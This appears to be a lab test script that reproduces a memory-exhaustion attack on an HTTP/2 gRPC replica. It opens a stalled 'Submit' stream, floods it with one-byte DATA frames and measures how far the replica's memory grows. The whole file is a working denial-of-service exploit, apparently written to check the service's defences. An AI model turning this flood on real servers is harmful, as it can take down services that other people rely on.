"""power-11. A caller with no key stalls a `Submit` stream by reading no reply, and then sends DATA frames of one byte. Each is charged 10 bytes and
holds about 250. CONTROL=1 sends as many bytes in frames of 16 KB."""

import socket, ssl, struct, tomllib
from lab import *

CONNECTIONS, FRAMES = int(os.environ.get("CONNECTIONS", 36)), 125_000
tls = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
tls.check_hostname, tls.verify_mode = False, ssl.CERT_NONE
tls.set_alpn_protocols(["h2"])


def frame(kind, flags, stream, payload=b""): return len(payload).to_bytes(3, "big") + struct.pack(">BBI", kind, flags, stream) + payload


FIELDS = [(b":method", b"POST"), (b":scheme", b"https"), (b":authority", b"t"), (b":path", b"/tidewater.v1.Relay/Submit"), (b"content-type", b"application/grpc")]
OPEN = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(4, 0, 0, struct.pack(">HI", 4, 0)) + frame(4, 1, 0)  # no window for replies
OPEN += frame(1, 4, 1, b"".join(bytes([0, len(k)]) + k + bytes([len(v)]) + v for k, v in FIELDS)) + frame(0, 0, 1, b"\0\0\0\0\x03\x12\x01\0" * 500)
FLOOD = frame(0, 0, 1, bytes(16_000)) * (FRAMES // 1600) if os.environ.get("CONTROL") else frame(0, 0, 1, b"\0") * FRAMES
unread = {}


def serve(caller):
    """Answers the replica's pings, and returns whether it has answered ours or has closed the connection."""
    is_done = False
    try:
        caller.setblocking(False)
        while received := caller.recv(1 << 16):
            unread[caller] += received
            while len(data := unread[caller]) >= (end := 9 + int.from_bytes(data[:3], "big")):
                unread[caller], is_done = data[end:], is_done or data[3:5] == b"\x06\x01"
                if data[3:5] == b"\x06\x00": caller.send(frame(6, 1, 0, data[9:end]))
    except (ssl.SSLWantReadError, ssl.SSLWantWriteError): return is_done
    except OSError: pass
    del unread[caller]
    return True


with Lab() as net:
    os.environ["LD_PRELOAD"] = ""  # no model of the disk is needed
    net.start(*SMALL)
    pid, (host, port) = net.pid("ledger/0/0"), tomllib.loads(read(net.host / "ledger-0-0.toml"))["listen"].rsplit(":", 1)
    megabytes = lambda: int((read(f"/proc/{pid}/statm") or "0 0").split()[1]) // 256
    before, peak, began = megabytes(), 0, time.time()
    for count in range(1, CONNECTIONS + 1):
        unread[caller := tls.wrap_socket(socket.create_connection((host, int(port)), timeout=60))] = b""
        try: caller.sendall(OPEN + FLOOD + frame(6, 0, 0, bytes(8)))
        except OSError: continue
        while caller not in [it for it in list(unread) if serve(it)]: time.sleep(0.02)
        if (peak := max(peak, megabytes() - before)) > 3 * 256: break
    words = f"the replica grew by {peak} MiB for {count * len(FLOOD) >> 20} MiB of traffic, in {time.time() - began:.0f} s; {len(unread)} of {count} connections are open"
    print(words), verdict([words] * (peak > 3 * 256))
